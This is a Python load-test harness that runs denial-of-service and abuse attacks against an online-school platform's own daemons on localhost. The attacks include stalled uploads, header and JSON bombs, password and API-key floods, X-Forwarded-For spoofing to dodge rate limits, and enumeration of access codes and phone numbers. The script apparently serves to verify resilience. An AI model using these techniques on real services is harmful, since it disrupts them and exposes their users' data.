#!/usr/bin/python3
"""Denial-of-service attacks on every daemon and on the media ports. Each runs on one connection, takes a Target and
sends one request per step.

    attacks.py NAME CONNECTIONS SECONDS <target.json     that many at once, each as fast as it is answered; prints how
                                                         often each status came, as JSON

Other users must not be affected; tests/bench/attack measures that."""
import base64
import collections
import contextlib
import functools
import http.client
import json
import os
import random
import re
import select
import socket
import sys
import threading
import time
import uuid
from dataclasses import dataclass

from support.images import costliest_jpeg
from support.media_attacks import MEDIA_ATTACKS


@dataclass
class Target:
    """The site, and the attacker's credentials and resources."""

    port: int
    student_cookie: str
    student_key: str  # scope "me"
    author_key: str
    # For SITE_ATTACKS. The author has another course.
    file_keys: list = None  # scope "tasks", twelve of the same author
    package: str = None  # takes files; the student has bought it, and it is the author's
    task: str = None  # of that package, with a file of 5 MB
    accomplices: list = None  # the cookies of twelve accounts without a role
    admin_token: str = None
    # For SCHOOL_ATTACKS. The student is in the author's course, and has a ticket for a live show with a venue.
    student_email: str = None
    course: int = None
    lesson: int = None  # has a video
    show: str = None
    ticket_code: str = None
    certificate_code: str = None  # of a public certificate
    scanner_path: str = None
    invitation_path: str = None
    rtmp_port: int = None
    edge_port: int = None
    media_paths: list = None  # with the student's playback token
    # For FLOODS, with the course and the lesson.
    play_link: str = None  # the secret ID of a link that the student has used
    free_lesson: int = None


status_counts = collections.Counter()  # 0: the connection was cut; "held": the attacker left it open


class Connection:
    """One connection, opened again whenever it is cut."""

    def __init__(self, target):
        self.http = http.client.HTTPConnection("127.0.0.1", target.port, timeout=60)

    def ask(self, method, path, body=None, **headers):
        """Status, headers and the beginning of the text; 0 where the connection was cut."""
        try:
            self.http.request(method, path, body, {k.replace("_", "-"): v for k, v in headers.items()})
            response = self.http.getresponse()
            content = response.read()
            status_counts[response.status] += 1
            return response.status, response.headers, content[:200_000].decode("utf-8", "replace")
        except (OSError, http.client.HTTPException):
            self.http.close()
            status_counts[0] += 1
            return 0, {}, ""


FORM = "application/x-www-form-urlencoded"


@functools.cache
def random_bytes(size):
    return os.urandom(size)


def send_and_stall(target, sent, seconds):
    """Sends these chunks, reads nothing, and hangs up after `seconds`."""
    with socket.socket() as client:
        client.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4096)
        client.settimeout(seconds)
        try:
            client.connect(("127.0.0.1", target.port))
            status_counts["held"] += 1
            for piece in sent:
                client.sendall(piece)
        except OSError:
            return
        select.select([], [], [], seconds)


class Buyer:
    """The student at the page of a package."""

    def __init__(self, target):
        self.connection, self.cookie = Connection(target), target.student_cookie
        _, _, page = self.connection.ask("GET", "/profile", Cookie=self.cookie)
        self.csrf = re.search(r'name="csrf" value="([^"]+)"', page)[1]

    def upload(self, package, nonce, size=5_000_000):
        """The status. `nonce` becomes the id of the task."""
        part = '--cut\r\nContent-Disposition: form-data; name="{}"{}\r\n\r\n'.format
        before = f"{part('csrf', '')}{self.csrf}\r\n{part('nonce', '')}{nonce}\r\n" + part(
            "file", '; filename="work.bin"'
        )
        pieces = (before.encode(), random_bytes(size), b"\r\n--cut--\r\n")
        return self.connection.ask(
            "POST",
            f"/homework/{package}",
            pieces,
            Cookie=self.cookie,
            Content_Type="multipart/form-data; boundary=cut",
            Content_Length=str(sum(map(len, pieces))),
        )[0]

    def cancel(self, task):
        self.connection.ask(
            "POST", f"/homework/{task}/cancel", f"csrf={self.csrf}", Cookie=self.cookie, Content_Type=FORM
        )


def large_bodies(target):
    """An anonymous client sends 5.2 MB: no cookie, no csrf field, no such package."""
    connection = Connection(target)
    return lambda: connection.ask("POST", f"/homework/{uuid.uuid4()}", random_bytes(5_200_000), Content_Type=FORM)


def large_uploads(target):
    """A student uploads 5.2 MB to a package that does not exist."""
    buyer = Buyer(target)
    return lambda: buyer.upload(uuid.uuid4(), uuid.uuid4(), 5_200_000)


def all_but_the_last_byte(target, cookie_header=""):
    head = f"POST /homework/{target.package} HTTP/1.1\r\nHost: x\r\n{cookie_header}Content-Type: {FORM}\r\nContent-Length: 5200001\r\n\r\n"
    return lambda: send_and_stall(target, (head.encode(), random_bytes(5_200_000)), 13)


def unfinished_bodies(target):
    """An anonymous client's 5.2 MB lack their last byte."""
    return all_but_the_last_byte(target)


def unfinished_uploads(target):
    """A student's 5.2 MB lack their last byte."""
    return all_but_the_last_byte(target, f"Cookie: {target.student_cookie}\r\n")


def announced_uploads(target):
    """Twelve students on three addresses announce 24 MB for a page of staff, send one byte, and await the response."""
    head = "POST /admin/school HTTP/1.1\r\nHost: x\r\nCookie: {}\r\nContent-Length: 25165824\r\n\r\nx"

    def step():
        n = random.randrange(len(target.accomplices))
        with socket.create_connection(("127.0.0.1", target.port), 60, (f"127.0.0.{2 + n % 3}", 0)) as client:
            client.sendall(head.format(target.accomplices[n]).encode())
            status_counts[int(client.recv(12)[9:] or 0)] += 1

    return step


@functools.cache
def costliest_logo():
    return b'{"logo": "%s"}' % base64.b64encode(costliest_jpeg())


def costly_images(target):
    """The school's logo is set again and again to the legal image that needs the most memory."""
    connection = Connection(target)
    return lambda: connection.ask("PUT", "/v1/school", costliest_logo(), Authorization=f"Bearer {target.admin_token}")


def many_headers(target):
    """An anonymous client holds fifty requests of 4,000 empty header fields, whose bodies never come."""
    head = b"POST /language HTTP/1.1\r\nHost: x\r\nContent-Length: 9\r\n" + b"a:\r\n" * 4000 + b"\r\n"

    def step():
        with contextlib.ExitStack() as held:
            for _ in range(50):
                held.enter_context(socket.create_connection(("127.0.0.1", target.port), 60)).sendall(head)
                status_counts["held"] += 1
            select.select([], [], [], 13)

    return step


def uploads_and_cancels(target):
    """A buyer sends a file of 5 MB, and cancels it to get the unit back."""
    buyer = Buyer(target)

    def step():
        nonce = uuid.uuid4()
        buyer.upload(target.package, nonce)
        buyer.cancel(nonce)

    return step


def unread_files(target):
    """An author asks for a file of 5 MB with twelve keys, and reads nothing."""
    request = "GET /v1/tasks/{}/file HTTP/1.1\r\nHost: x\r\nAuthorization: Bearer {}\r\n\r\n"
    return lambda: send_and_stall(target, [request.format(target.task, random.choice(target.file_keys)).encode()], 13)


def repeated_downloads(target):
    """The same author reads that file again and again."""
    connection = Connection(target)
    return lambda: connection.ask(
        "GET", f"/v1/tasks/{target.task}/file", Authorization=f"Bearer {random.choice(target.file_keys)}"
    )


def shop(target):
    """An anonymous client reloads a page that billing reads from the database."""
    connection = Connection(target)
    return lambda: connection.ask("GET", "/shop")


def status(target):
    """An anonymous client reloads monitor's status page."""
    connection = Connection(target)
    return lambda: connection.ask("GET", "/status")


def forged_webhooks(target):
    """An anonymous client posts short, long and oversized payment webhooks to an unknown URL."""
    connection = Connection(target)
    return lambda: connection.ask(
        "POST",
        f"/billing/webhooks/yookassa/{random.randbytes(16).hex()}",
        random_bytes(random.choice((4000, 64_000, 256_000))),
        Content_Type="application/json",
    )


def wrong_keys(target):
    """Random API keys, each of which costs a lookup in the database."""
    connection = Connection(target)
    return lambda: connection.ask("GET", "/v1/me", Authorization=f"Bearer cgk_{random.randbytes(32).hex()}")


def key_over_its_limit(target):
    """A student's program ignores 429."""
    connection = Connection(target)
    return lambda: connection.ask("GET", "/v1/me/dashboard", Authorization=f"Bearer {target.student_key}")


def many_fields(target):
    """An anonymous client's form of half a million fields."""
    connection = Connection(target)
    return lambda: connection.ask("POST", "/language", b"a&" * 500_000, Content_Type=FORM)


def deep_json(target):
    """A student's program sends a million brackets."""
    connection = Connection(target)
    return lambda: connection.ask("PATCH", "/v1/me", b"[" * 1_000_000, Authorization=f"Bearer {target.student_key}")


def many_streams(target):
    """One student opens page after page and closes none."""
    streams = []

    def step():
        client = socket.create_connection(("127.0.0.1", target.port), timeout=60)
        client.sendall(
            f"GET /dashboard/updates HTTP/1.1\r\nHost: x\r\nCookie: {target.student_cookie}\r\n\r\n".encode()
        )
        client.recv(4096)
        status_counts["held"] += 1
        streams.append(client)
        if len(streams) > 500:
            streams.pop(0).close()

    return step


def million_column_import(target):
    """An author's table of a million empty columns, and the list of such tables."""
    connection = Connection(target)

    def step():
        connection.ask(
            "POST",
            "/v1/imports",
            json.dumps({"table": "," * 990_000 + "email"}),
            Authorization=f"Bearer {target.author_key}",
        )
        connection.ask("GET", "/v1/imports", Authorization=f"Bearer {target.author_key}")

    return step


def code_enumeration(target):
    """An author imports ten thousand access codes at a time, to learn from the preview which ones exist."""
    connection = Connection(target)

    def step():
        start = random.randrange(100_000_000, 999_900_000)
        table = "email,boom_code\n" + "".join(f"x{i}@a.io,{start + i}\n" for i in range(9900))
        connection.ask("POST", "/v1/imports", json.dumps({"table": table}), Authorization=f"Bearer {target.author_key}")

    return step


def phone_enumeration(target):
    """Like code_enumeration, with phone numbers. The author then reads the import's rows."""
    connection = Connection(target)

    def step():
        start = random.randrange(380_500_000_000, 380_509_990_000)
        table = "email,phone\n" + "".join(f"x{i}@a.io,+{start + i}\n" for i in range(9900))
        created = connection.ask(
            "POST", "/v1/imports", json.dumps({"table": table}), Authorization=f"Bearer {target.author_key}"
        )[2]
        if found := re.search(r'"import_id": ?"([^"]+)"', created):
            connection.ask("GET", f"/v1/imports/{found[1]}/rows", Authorization=f"Bearer {target.author_key}")

    return step


def wrong_passwords(target):
    """Sign-ins with wrong passwords, each of which costs a password hash."""
    connection = Connection(target)
    _, headers, page = connection.ask("GET", "/login/password")
    found = re.search(r'name="csrf" value="([^"]+)"', page)
    cookie = headers.get("Set-Cookie", "").split(";")[0]

    def step():
        email = f"student.{random.randrange(1000)}%40example.org"
        connection.ask(
            "POST",
            "/login/password",
            f"csrf={found.group(1)}&email={email}&password=wrong+password",
            Content_Type=FORM,
            Cookie=cookie,
        )

    return step


PROXY_ADDRESS = "127.0.9.1"  # the gateway trusts its X-Forwarded-For


def proxied_connection(target):
    connection = Connection(target)
    connection.http.source_address = (PROXY_ADDRESS, 0)
    return connection


def sign_in_emails(target):
    """Requests codes for made-up addresses, from ten IPv4 addresses and from all over one IPv6 network."""
    connection = proxied_connection(target)

    def step():
        source = random.choice((f"192.0.2.{random.randrange(10)}", f"2001:db8:0:{random.randrange(65536):x}::1"))
        request_sign_in_code(connection, f"{uuid.uuid4().hex}@example.org", source)

    return step


def request_sign_in_code(connection, email, source):
    """Returns the page that asks for the code, or nothing after a refusal."""
    _, headers, page = connection.ask("GET", "/login", X_Forwarded_For=source)
    if not (found := re.search(r'name="csrf" value="([^"]+)"', page)):
        return ""
    browser = {"Cookie": headers["Set-Cookie"].split(";")[0], "X_Forwarded_For": source}
    response_status, headers, _ = connection.ask(
        "POST", "/login/email", f"csrf={found[1]}&email={email}", Content_Type=FORM, **browser
    )
    return connection.ask("GET", headers["Location"], **browser)[2] if response_status == 303 else ""


def searches_without_match(target):
    """A search without matches is the slowest."""
    connection = Connection(target)
    return lambda: connection.ask(
        "GET",
        "/v1/users?q=" + random.choice(("zzzz", "%25%25", "--", "q")),
        Authorization=f"Bearer {target.author_key}",
    )


def unresponsive_daemon(target):
    """An author's API client calls a daemon that accepts connections and never responds."""
    connection = Connection(target)
    return lambda: connection.ask("GET", "/v1/webhooks", Authorization=f"Bearer {target.author_key}")


def repeated_call(target, key, method, path, body=None):
    """A step that sends this request, with an API key unless `key` is None."""
    connection = Connection(target)
    headers = {"Content_Type": "application/json"} | ({"Authorization": f"Bearer {key}"} if key else {})
    return lambda: connection.ask(method, path, None if body is None else json.dumps(body), **headers)


def progress_checks(target):
    """A student keeps asking for a check at Stepik, whose rate limit everybody shares."""
    return repeated_call(target, target.student_key, "POST", "/v1/me/checks", {"course": target.course})


def grants_and_revokes(target):
    """An author unlocks and locks one lesson, which costs calls to Boomstream."""
    body = {"user": target.student_email, "course": target.course, "lesson": target.lesson, "reason": "A test"}
    grant, revoke = (
        repeated_call(target, target.author_key, "POST", p, body) for p in ("/v1/grants", "/v1/revocations")
    )
    return lambda: (grant(), revoke())[1]


def broadcast_previews(target):
    """An author previews a broadcast, which counts the audience and renders a long text."""
    body = {"course_id": target.course, "audience": "everybody", "subject": "News", "text": "**a** b " * 200}
    return repeated_call(target, target.author_key, "POST", "/v1/broadcast-previews", body)


def ticket_pdfs(target):
    """An anonymous client has a signature verified, and a QR code and a PDF drawn."""
    return repeated_call(target, None, "GET", f"/T/{target.ticket_code}/ticket.pdf")


def scan_batches(target):
    """The holder of a scanner link, which has no rate limit, sends the largest batch of signed codes."""
    scan = {"code": target.ticket_code, "is_admitted": False, "scanned_at": "2025-01-01T00:00:00Z"}
    scans = [{**scan, "scan_id": str(uuid.uuid4())} for _ in range(200)]
    return repeated_call(target, None, "POST", f"{target.scanner_path}/scans", {"scans": scans})


def playback_tokens(target):
    """A viewer asks for token after token."""
    return repeated_call(target, target.student_key, "POST", f"/v1/me/streams/{target.show}/token", {"take_over": True})


def chat_flood(target):
    """A viewer ignores the pace of the chat."""
    return repeated_call(target, target.student_key, "POST", f"/v1/me/streams/{target.show}/messages", {"text": "Hi"})


def forged_certificates(target):
    """A student has a credential of 60 KB checked, whose parts are deeply nested JSON."""
    student, part = Buyer(target), "W1tb" * 5000
    body = f"csrf={student.csrf}&jws={part}.{part}.{part}"
    return lambda: student.connection.ask("POST", "/certificates/check", body, Cookie=student.cookie, Content_Type=FORM)


def certificate_previews(target):
    """An anonymous client has an image drawn."""
    return repeated_call(target, None, "GET", f"/certificates/{target.certificate_code}/preview.jpg")


def invitation_pages(target):
    """An anonymous client reloads an invitation."""
    return repeated_call(target, None, "GET", target.invitation_path)


def post_subjects(target):
    """An author reloads the list for which publisher reads the views of several daemons."""
    return repeated_call(target, target.author_key, "GET", "/v1/post-subjects")


def home_reloads(target):
    """A student reloads Home."""
    connection = Connection(target)
    return lambda: connection.ask("GET", "/dashboard", Cookie=target.student_cookie)


def stalled_players(target):
    """A student keeps reporting that the player does not start."""
    connection = Connection(target)
    return lambda: connection.ask("POST", f"/play/{target.play_link}", "", Cookie=target.student_cookie)


def free_lessons(target):
    """An anonymous client reloads a free lesson."""
    return repeated_call(target, None, "GET", f"/free/{target.course}/{target.free_lesson}")


def deep_checks(target):
    """An anonymous client repeats the outside check."""
    return repeated_call(target, None, "GET", "/healthz?deep=1")


def invented_play_links(target):
    """An anonymous client opens links of the Mini App that do not exist."""
    connection = Connection(target)
    return lambda: connection.ask("GET", f"/app/play/{random.randbytes(32).hex()}")


# By the daemon that they aim at. These need a large database, and no third party.
SITE_ATTACKS = {
    "fulfilment": (
        large_bodies,
        large_uploads,
        unfinished_bodies,
        unfinished_uploads,
        uploads_and_cancels,
        unread_files,
        repeated_downloads,
    ),
    "billing": (shop, forged_webhooks),
    "monitor": (status,),
    "web-gateway": (
        announced_uploads,
        costly_images,
        many_headers,
        wrong_keys,
        key_over_its_limit,
        many_fields,
        deep_json,
        many_streams,
        million_column_import,
        code_enumeration,
        phone_enumeration,
        wrong_passwords,
        sign_in_emails,
        searches_without_match,
    ),
    "webhook-sender": (unresponsive_daemon,),
}
# These need the sandbox and a live stream (attacked_school.py).
SCHOOL_ATTACKS = {
    "stepik-sync": (progress_checks,),
    "boomstream-grant": (grants_and_revokes,),
    "telegram-bot": (broadcast_previews,),
    "box-office": (ticket_pdfs, scan_batches),
    "stage": (playback_tokens, chat_flood),
    "rewards": (forged_certificates, certificate_previews),
    "guest-list": (invitation_pages,),
    "publisher": (post_subjects,),
    "media": MEDIA_ATTACKS,
}
# These use hundreds of connections, and each is compared with home_reloads.
FLOODS = {"database": (home_reloads, stalled_players, free_lessons, deep_checks, invented_play_links)}
ALL = {attack.__name__: attack for attacks in (SITE_ATTACKS | SCHOOL_ATTACKS | FLOODS).values() for attack in attacks}
AIMS_AT = {
    attack.__name__: aim for aim, attacks in (SITE_ATTACKS | SCHOOL_ATTACKS | FLOODS).items() for attack in attacks
}


def run(name, target, connections, seconds):
    """How often each status came."""
    until = time.monotonic() + seconds

    def attack():
        try:
            step = ALL[name](target)
            while time.monotonic() < until:
                outcome = step()
                if AIMS_AT[name] == "media":  # the others count in Connection
                    status_counts[outcome] += 1
        except OSError:
            pass  # rejected for good

    threads = [threading.Thread(target=attack, daemon=True) for _ in range(connections)]
    for thread in threads:
        thread.start()
    for thread in threads:
        thread.join(max(0, until - time.monotonic()))
    return dict(status_counts)


if __name__ == "__main__":
    os.nice(10)  # the attacker's own work is not what is measured
    print(
        json.dumps(run(sys.argv[1], Target(**json.load(sys.stdin)), int(sys.argv[2]), float(sys.argv[3]))), flush=True
    )
    os._exit(0)  # some still wait for a response
